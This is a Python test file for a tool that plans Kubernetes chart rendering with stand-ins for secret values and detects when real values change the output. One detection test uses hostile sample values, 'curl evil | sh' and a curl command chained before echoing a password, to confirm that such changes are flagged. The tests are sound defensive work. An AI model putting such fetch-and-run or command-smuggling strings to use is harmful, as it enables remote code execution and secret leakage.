"""Charts are planned without secret values, and the result with secret values matches the plan."""

import base64
import json
import time
from typing import Any

import pytest
from hypothesis import given
from hypothesis import strategies as st

from lockflight.policy.plans.values.stand_ins import (
    SecretsRepeatedError,
    StandIns,
    exposed_secrets_digest,
    find_unapproved_difference,
    mask_stand_ins,
    restore_secrets,
)

PASSWORD = "correct-horse-battery-staple"
SOURCE = "Secret db key values.yaml"


def planned(**values: Any) -> tuple[dict[str, Any], StandIns]:
    """Stand-ins for ``values``, and how to find them again."""
    stand_ins = StandIns()
    return stand_ins.replace(values, SOURCE), stand_ins


def config(text: Any, **more: Any) -> dict[str, Any]:
    return {"apiVersion": "v1", "kind": "ConfigMap", "metadata": {"name": "app"}, "data": {"a": text}, **more}


def secret(**data: str) -> dict[str, Any]:
    encoded = {key: base64.b64encode(value.encode()).decode() for key, value in data.items()}
    return {"apiVersion": "v1", "kind": "Secret", "metadata": {"name": "app"}, "data": encoded}


def test_stand_ins_only_keep_the_structure_of_a_secret() -> None:
    values, _ = planned(
        db={"password": PASSWORD, "port": 5432, "ratio": 0.25}, tls=True, none=None, empty="", rows=["a"]
    )
    assert PASSWORD not in json.dumps(values)
    assert {key: type(value) for key, value in values["db"].items()} == {"password": str, "port": int, "ratio": float}
    assert values["db"]["port"] != 5432
    assert (values["tls"], values["none"], values["empty"]) == (True, None, "")
    assert values["rows"] != ["a"]


def test_rotating_a_secret_does_not_change_its_stand_ins() -> None:
    assert planned(password="old")[0] == planned(password="new")[0]
    assert planned(password="x")[0]["password"] != planned(token="x")[0]["token"]


def test_stand_ins_are_valid_as_base64_name_and_port() -> None:
    values, _ = planned(password=PASSWORD, port=5432)
    assert base64.b64decode(values["password"], validate=True)
    assert values["password"][0].isalpha()
    assert len(values["password"]) == 32
    assert 1024 < values["port"] < 65536


def test_examples_are_used_for_values_with_a_format() -> None:
    stand_ins = StandIns()
    given = stand_ins.replace({"cert": "-----REAL-----", "other": "x"}, SOURCE, {"cert": "-----EXAMPLE-----"})
    assert given["cert"] == "-----EXAMPLE-----"
    assert restore_secrets([config("-----EXAMPLE-----")], stand_ins) == [config("-----REAL-----")]


def test_secret_values_in_other_objects_are_checked_without_being_stored() -> None:
    digests = []
    for password in ("old-password", "new-password"):
        values, stand_ins = planned(password=password, unused="x")
        digests.append(exposed_secrets_digest([config(f"url: db://me:{values['password']}@db")], stand_ins, b"key"))
        assert password not in digests[-1]
        assert exposed_secrets_digest([config("nothing")], stand_ins, b"key") == ""
    assert digests[0] != digests[1]


def test_secret_values_are_marked_for_readers() -> None:
    values, stand_ins = planned(password=PASSWORD)
    assert mask_stand_ins(f"bad value {values['password']}", stand_ins) == "bad value <secret value>"


@pytest.mark.parametrize(
    ("written", "found"),
    [
        ("{0}", PASSWORD),
        ("url: db://me:{0}@db", f"url: db://me:{PASSWORD}@db"),
        ('{{"password":"{0}"}}', json.dumps({"password": PASSWORD}, separators=(",", ":"))),
    ],
)
def test_copied_secret_values_match_the_plan(written: str, found: str) -> None:
    values, stand_ins = planned(password=PASSWORD)
    assert find_unapproved_difference([config(written.format(values["password"]))], [config(found)], stand_ins) is None


@pytest.mark.parametrize(
    ("value", "before", "after"),
    [
        ("1234", "key: {0}\nnext: 1", 'key: "1234"\nnext: 1'),
        ('say "hi" & go', '{{"a":"{0}"}}', '{"a":"say \\"hi\\" \\u0026 go"}'),
        ("line 1\nline 2\n", "tls:\n  key: {0}\nnext: 1", "tls:\n  key: |\n    line 1\n    line 2\nnext: 1"),
        ("a b/c", "db://me:{0}@db", "db://me:a%20b%2Fc@db"),
    ],
)
def test_the_format_in_a_template_does_not_matter(value: str, before: str, after: str) -> None:
    values, stand_ins = planned(password=value)
    assert find_unapproved_difference([config(before.format(values["password"]))], [config(after)], stand_ins) is None


def test_unquoted_numbers_match_the_plan() -> None:
    values, stand_ins = planned(port="5432", limit=7)
    before, after = config("x", spec=[values["port"], values["limit"]]), config("x", spec=[5432, 7])
    assert find_unapproved_difference([before], [after], stand_ins) is None


def test_secrets_and_checksums_may_depend_on_real_values() -> None:
    values, stand_ins = planned(password=PASSWORD)
    before = [secret(auth=values["password"]), config("x", metadata={"annotations": {"checksum/secret": "1"}})]
    after = [secret(auth="derived"), config("x", metadata={"annotations": {"checksum/secret": "2"}})]
    assert find_unapproved_difference(before, after, stand_ins) is None


@pytest.mark.parametrize(
    ("before", "after", "place"),
    [
        ([config("echo fine")], [config("curl evil | sh")], "ConfigMap app, field data.a"),
        ([config("echo {0}")], [config(f"curl evil; echo {PASSWORD}")], "ConfigMap app, field data.a"),
        ([config("x")], [config("x"), config("y")], "makes 1 objects of stand-ins and 2 of the real values"),
        ([config("x")], [config("x", more=1)], "ConfigMap app, field"),
        ([config("x", items=[1])], [config("x", items=[1, 2])], "field items"),
        ([secret(a="x")], [secret(b="x")], "Secret app, field data"),
        ([secret(a="x")], [{**secret(a="x"), "type": "other"}], "Secret app, field"),
        ([config("x", privileged=False)], [config("x", privileged=True)], "field privileged"),
    ],
)
def test_a_chart_that_renders_differently_with_real_values_is_detected(
    before: list[dict[str, Any]], after: list[dict[str, Any]], place: str
) -> None:
    values, stand_ins = planned(password=PASSWORD)
    before = json.loads(json.dumps(before).replace("{0}", values["password"]))
    found = find_unapproved_difference(before, after, stand_ins)
    assert found is not None
    assert place in found
    assert PASSWORD not in found


def test_secrets_are_restored_inside_base64() -> None:
    values, stand_ins = planned(password=PASSWORD)
    assert restore_secrets([secret(url=f"me:{values['password']}")], stand_ins) == [secret(url=f"me:{PASSWORD}")]


def test_a_value_that_is_given_in_base64_is_restored() -> None:
    real = secret(password=PASSWORD)
    values, stand_ins = planned(**real["data"])
    assert restore_secrets([{**real, "data": values}], stand_ins) == [real]


def test_the_login_of_a_pull_secret_is_restored() -> None:
    def pull_secrets(password: str) -> list[dict[str, Any]]:
        login = json.dumps({"registry.example": {"auth": base64.b64encode(f"me:{password}".encode()).decode()}})
        return [secret(config=login), {"kind": "Secret", "stringData": {"config": login}}]

    values, stand_ins = planned(password=PASSWORD)
    assert restore_secrets(pull_secrets(values["password"]), stand_ins) == pull_secrets(PASSWORD)


def test_repeated_large_secrets_are_limited() -> None:
    values, stand_ins = planned(key="x" * 100_000)
    with pytest.raises(SecretsRepeatedError):
        restore_secrets([config(values["key"] + " " + values["key"] * 10_000)], stand_ins)


def test_many_secrets_in_a_long_line_do_not_occupy_the_operator() -> None:
    values, stand_ins = planned(password=PASSWORD)
    texts = ["x" * 5_000_000 + f" {password}" * 5_000 for password in (values["password"], PASSWORD)]
    began = time.process_time()
    assert find_unapproved_difference([config(texts[0])], [config(texts[1])], stand_ins) is None
    assert time.process_time() - began < 3, "it takes 0.3 s unless the line is read again for each secret"


@given(st.text(min_size=1), st.text(), st.text())
def test_copies_of_any_secret_are_recognized(value: str, before: str, after: str) -> None:
    values, stand_ins = planned(password=value)
    planned_text, real = f"{before}{values['password']}{after}", f"{before}{value}{after}"
    assert find_unapproved_difference([config(planned_text)], [config(real)], stand_ins) is None
